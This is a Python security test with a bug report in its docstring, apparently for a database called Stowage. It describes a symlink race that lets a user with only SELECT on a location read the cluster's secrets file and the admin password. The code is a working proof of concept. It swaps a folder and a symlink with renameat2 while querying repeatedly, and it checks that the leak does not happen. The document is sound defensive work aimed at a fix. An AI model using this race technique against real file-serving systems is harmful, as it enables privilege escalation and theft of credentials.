# Open: rank 1.
"""Security: a user with SELECT on a location in a shared file system can read the nodes' secrets file, and so becomes admin.

Promise: docs/external-files.md: "a symbolic link is followed only if its target is under the same location", and even superusers "reach no file that is
not under a location". docs/security.md says of the secrets file: "Whoever can read it owns the cluster." journal/external-output.md knows of the race.
Shown: the user may write to the location's folder from outside Stowage, as on any shared drive, and has no right to read the secrets. The folder
`in` holds a harmless file `secrets`. A loop swaps `in` with a link to the nodes' folder for a few microseconds at a time, while the user repeats
SELECT * FROM read_csv('.../in/secrets'). Within seconds a query returns the real file, with the password of admin.
Cause: storage/objectstore/FileSystemObjectStore.java, perform and FileReader: the path is resolved and checked, and is then opened by name. NOFOLLOW_LINKS
covers only its last part. The later checks look at the name again, and not at the open file. Confirmed for reading; create, publish and delete have the same gap.
Fix: open each folder relative to the last one, starting at the location's, as SecureDirectoryStream does with NOFOLLOW_LINKS, and act relative to that handle.
"""
import ctypes
import multiprocessing
import os
import time

from _security import is_error, users
from harness import cluster, expect, expect_equal, main

AT_FDCWD, RENAME_EXCHANGE = -100, 2


def swap_for_ever(one, other):
    renameat2 = ctypes.CDLL(None).renameat2
    arguments = (AT_FDCWD, one.encode(), AT_FDCWD, other.encode(), RENAME_EXCHANGE)
    while True:
        renameat2(*arguments)
        renameat2(*arguments)
        until = time.perf_counter() + 60e-6
        while time.perf_counter() < until:
            pass


def reproduce():
    with cluster() as c:
        password = c.url().split('@')[0].rsplit(':', 1)[1]
        lake = os.path.join(c.scratch, 'lake')
        folder, link = os.path.join(lake, 'in'), os.path.join(lake, 'link')
        os.makedirs(folder)
        os.symlink(c.dir, link)
        with open(os.path.join(folder, 'secrets'), 'w') as harmless:
            harmless.write('x' * 999 + '\n')
        mal, = users(c, 'mal')
        c.session().run(f"CREATE LOCATION lake '{lake}'", 'GRANT SELECT ON LOCATION lake TO mal')

        def read(path):
            return mal.outcome(f"SELECT * FROM read_csv('{path}/secrets', header => false, delimiter => '|', columns => 'line TEXT')")
        expect_equal('control: the harmless file can be read', read(folder), [('x' * 999,)])
        expect('control: a link that stands still is refused', is_error(read(link), '42501'), read(link))

        swapper = multiprocessing.get_context('fork').Process(target=swap_for_ever, args=(folder, link), daemon=True)
        swapper.start()
        try:
            queries, leaked, deadline = 0, False, time.monotonic() + 45
            while not leaked and time.monotonic() < deadline:
                queries += 1
                leaked = password in str(read(folder))
        finally:
            swapper.kill()
            swapper.join()
        expect(f'none of {queries} queries returns the password of admin', not leaked, 'the last one did')


main(reproduce)
